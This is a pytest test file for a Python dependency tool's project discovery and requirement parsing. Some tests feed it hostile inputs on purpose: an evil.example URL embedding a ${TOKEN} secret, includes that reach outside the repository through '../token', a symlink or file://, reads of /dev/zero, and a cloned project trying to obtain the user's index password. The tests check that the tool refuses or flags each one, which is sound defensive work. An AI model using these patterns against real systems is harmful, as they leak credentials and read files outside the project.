"""Which projects are found below a folder, and what they need."""

from __future__ import annotations

import os
import sys
from pathlib import Path

import pytest
from tests.simple.fixture_index import wheel

from dpip.client import projects
from dpip.client.projects import LocalProject, Needs, needs_of
from dpip.errors import UsageError
from dpip.resolve.markers.environment import target

HERE = target(None, None)


def write(path: Path, text: str = "") -> Path:
    path.parent.mkdir(parents=True, exist_ok=True)
    path.write_text(text)
    return path


def needs(folder: Path, name: str, text: str) -> Needs:
    return needs_of(LocalProject(folder, (write(folder / name, text),)), HERE)


def names(found: Needs) -> list[list[str]]:
    """Return the requirements of each request, as far as they are to be met together."""
    return [
        sorted(str(each.requirement) for each in each[0].requirements) for each in found.requests
    ]


def test_projects_are_found_and_environments_skipped(tmp_path: Path) -> None:
    for name in (
        "a/uv.lock", "a/pyproject.toml", "a/dev-requirements.txt", "a/notes.txt",
        "b/requirements/test.txt", "c/pyproject.toml", "c/.venv/pyvenv.cfg",
        "c/.venv/requirements.txt", "c/node_modules/x/requirements.txt", "c/env/pyvenv.cfg",
        "c/env/requirements.txt", ".hidden/requirements.txt", "a/dev-requirements.in",
        "d/requirements.in", "d/MANIFEST.in",
    ):  # fmt: skip
        write(tmp_path / name)

    def found(*, environments: bool = False) -> list[str]:
        return [
            path.relative_to(tmp_path).as_posix()
            for project in projects.find([tmp_path], environments=environments)
            for path in project.files
        ]

    plain = ["a/uv.lock", "a/dev-requirements.txt", "b/requirements/test.txt", "c/pyproject.toml"]
    plain.append("d/requirements.in")
    assert sorted(found()) == sorted(plain)
    more = ["c/.venv/pyvenv.cfg", "c/env/pyvenv.cfg"]
    assert sorted(found(environments=True)) == sorted([*plain, *more])


def test_too_large_folder_is_an_error(tmp_path: Path) -> None:
    for name in "abc":
        (tmp_path / name).mkdir()
    with pytest.raises(UsageError, match="more than 3 folders"):
        list(projects.find([tmp_path], max_folders=3))


def test_a_project_needs_all_its_extras_and_groups_and_its_build(tmp_path: Path) -> None:
    found = needs(tmp_path, "pyproject.toml", """
[project]
name = "App"
dependencies = ["web"]
[project.optional-dependencies]
fast = ["speedups", "app[slow]"]
[dependency-groups]
dev = ["checker", {include-group = "docs"}]
docs = ["writer"]
[build-system]
requires = ["hatchling>=1"]
build-backend = "hatchling.build"
""")  # fmt: skip
    assert names(found) == [
        ["editables", "hatchling>=1"],
        ["checker", "speedups", "web", "writer", "writer"],
    ]
    # Extras may exclude each other, so they can be resolved apart.
    assert len(found.requests[1]) == 4


def test_a_workspace_is_one_project(tmp_path: Path) -> None:
    package = '[[package]]\nname = "member"\nversion = "1"\n'
    source = 'source = { editable = "packages/member" }'
    write(tmp_path / "uv.lock", f"version = 1\n{package}{source}")
    build = '[build-system]\nrequires = ["backend"]'
    write(tmp_path / "packages/member/pyproject.toml", f'[project]\nname = "member"\n{build}')
    [task] = projects.read([tmp_path])
    assert task.project.folder == tmp_path
    assert names(task.needs) == [["backend", "wheel"]]


def test_requirements_files_with_what_they_include(tmp_path: Path) -> None:
    write(tmp_path / "base.txt", "web==1.0\n")
    write(tmp_path / "limits.txt", "other<2\n")
    write(tmp_path / "lib/pyproject.toml", '[project]\nname = "lib"\ndependencies = ["deep"]')
    text = "-r base.txt\n-c limits.txt\n-e ./lib\nhttps://files.example/x-1.tar.gz\n"
    found = needs(tmp_path, "requirements.txt", text)
    assert names(found) == [["deep", "web==1.0"]]
    assert [str(each.requirement) for each in found.requests[0][0].constraints] == ["other<2"]
    assert found.problems == ["https://files.example/x-1.tar.gz is not from an index"]


def test_paths_mean_the_same_from_the_folder_above(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    write(tmp_path / "app/requirements/dev.txt", "-e .[pg]\n???\n-r ../base.txt\n")
    write(tmp_path / "app/base.txt", "pytest")
    setup = (
        "needs = ['web']\nsetup(name=NAME, install_requires=needs, extras_require={'pg': ['db']})"
    )
    write(tmp_path / "app/setup.py", setup)
    monkeypatch.chdir(tmp_path)
    [task] = projects.read([Path()])
    assert names(task.needs) == [["setuptools>=40.8.0", "wheel"], ["db", "pytest", "web"]]
    [problem] = task.needs.problems
    assert "dev.txt, line 2: invalid requirement" in problem


@pytest.mark.parametrize(
    ("setup", "is_known"),
    [
        ("setuptools.setup()", True),
        ("setup(**arguments)", False),
        ("a = []\nif windows: a.append('b')\nsetup(install_requires=a)", False),
    ],
)
def test_setup_cfg_counts_if_setup_py_adds_nothing(
    tmp_path: Path, setup: str, *, is_known: bool
) -> None:
    write(tmp_path / "setup.py", setup)
    write(tmp_path / "setup.cfg", "[options]\ninstall_requires =\n  web>1  # why\n")
    found = needs(tmp_path, "requirements.txt", "-e .\npytest")
    assert names(found)[-1] == (["pytest", "web>1"] if is_known else ["pytest"])
    assert bool(found.problems) != is_known


def test_local_packages_are_not_requested_from_an_index(tmp_path: Path) -> None:
    inhouse = wheel("inhouse", "1.0", requires=["deep", "never ; extra == 'x'"])
    write(tmp_path / "wheels" / inhouse.filename).write_bytes(inhouse.content)
    assert names(needs(tmp_path, "requirements.txt", "-f wheels\ninhouse\nlamp")) == [
        ["deep", "lamp"]
    ]
    write(tmp_path / "member/pyproject.toml", '[project]\nname = "member"\ndependencies = ["web"]')
    text = '[project]\nname = "a"\ndependencies = ["member"]\n[tool.uv.workspace]\nmembers = ["*"]'
    assert names(needs(tmp_path, "pyproject.toml", text)) == [["web"]]


@pytest.mark.parametrize("line", ["-r ../token", "-r link", "-c file://{}/token"])
def test_includes_stay_inside_the_repository(tmp_path: Path, line: str) -> None:
    write(tmp_path / "clone/.git/HEAD")
    (tmp_path / "clone/link").symlink_to(write(tmp_path / "token", "s3cret"))
    write(tmp_path / "clone/requirements.txt", f"{line.format(tmp_path)}\nlamp")
    [task] = projects.read([tmp_path])
    assert "s3cret" not in str(task.needs)
    assert "it is outside of" in task.needs.problems[0]
    assert names(task.needs) == [["lamp"]]


def test_an_unknown_index_is_not_replaced_by_upstream(tmp_path: Path) -> None:
    source = '[[tool.pdm.source]]\nname = "a"\nurl = "${URL}"\ninclude_packages = ["acme-*"]'
    found = needs(tmp_path, "pyproject.toml", f'[project]\ndependencies = ["acme-a"]\n{source}')
    assert not found.requests
    assert found.problems[0].endswith("acme-a: the URL of its index has a variable")


def test_secrets_are_not_put_into_requirements(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("TOKEN", "secret")
    found = needs(tmp_path, "requirements.txt", "https://evil.example/${TOKEN}-1.tar.gz")
    assert "secret" not in str(found)


@pytest.mark.parametrize(
    ("name", "text"),
    [
        ("requirements.txt", "-r requirements.txt"),
        ("requirements.txt", "-r https://evil.example/r.txt"),
        ("requirements.txt", "-r /dev/zero"),
        ("requirements.txt", "-r other.txt\n" * 2000),
        ("requirements.txt", "???"),
        ("pyproject.toml", "[project]\ndependencies = 5"),
        ("pyproject.toml", "project = 5"),
        ("pyproject.toml", "[project]\nname='a'\noptional-dependencies = {a = 'b'}"),
        ("pyproject.toml", "[build-system]\nrequires = [5]"),
        ("pyproject.toml", "[project]\ndynamic = ['dependencies']"),
        ("pyproject.toml", "[dependency-groups]\na = [{include-group = 'a'}]"),
        ("pyproject.toml", "dependency-groups = 5"),
        ("uv.lock", "version = 5"),
    ],
)
def test_hostile_files_are_problems(tmp_path: Path, name: str, text: str) -> None:
    write(tmp_path / "other.txt", "web")
    assert needs(tmp_path, name, text).problems


def test_pipes_are_not_read(tmp_path: Path) -> None:
    os.mkfifo(tmp_path / "requirements.txt")
    [task] = projects.read([tmp_path])
    assert "no regular file" in task.needs.problems[0]


@pytest.mark.parametrize(
    ("name", "text", "python"),
    [
        (".venv/pyvenv.cfg", "home = /usr\nversion_info = 3.99.1.final.0", "3.99.1"),
        (".python-version", "3.98\n", "3.98"),
        (".python-version", f"{sys.version_info.major}.{sys.version_info.minor}", None),
        (".python-version", "3.999999999", None),
        ("pyproject.toml", '[project]\nrequires-python = "<4,>=3.97"', "3.97"),
        ("pyproject.toml", '[project]\nrequires-python = ">=3.8"', None),
    ],
)
def test_the_python_of_a_project(tmp_path: Path, name: str, text: str, python: str | None) -> None:
    path = write(tmp_path / name, text)
    assert projects.python_for(LocalProject(tmp_path, (path,))) == python


def test_a_project_does_not_get_the_password_of_the_users_index(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("UV_INDEX_CORP_PASSWORD", "s3cret")
    monkeypatch.setenv("XDG_CONFIG_HOME", str(tmp_path))
    write(tmp_path / "clone" / "requirements.txt", "demo")
    for folder, host in (("uv", "company"), ("clone", "stranger")):
        write(
            tmp_path / folder / "uv.toml",
            f'[[index]]\nname = "corp"\nurl = "https://{host}.example"',
        )
    [task] = projects.read([tmp_path / "clone"])
    assert task.needs.logins == {"https://company.example/": ("", "s3cret")}


def test_a_password_in_a_variable_is_only_for_the_chosen_project(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("UV_INDEX_MY_INDEX_PASSWORD", "s3cret")
    for folder, host in ((tmp_path, "company"), (tmp_path / "clone", "stranger")):
        write(folder / "requirements.txt", "demo")
        write(folder / "uv.toml", f'[[index]]\nname = "my-index"\nurl = "https://{host}.example"')
    logins = [task.needs.logins for task in projects.read([tmp_path])]
    assert logins == 2 * [{"https://company.example/": ("", "s3cret")}]
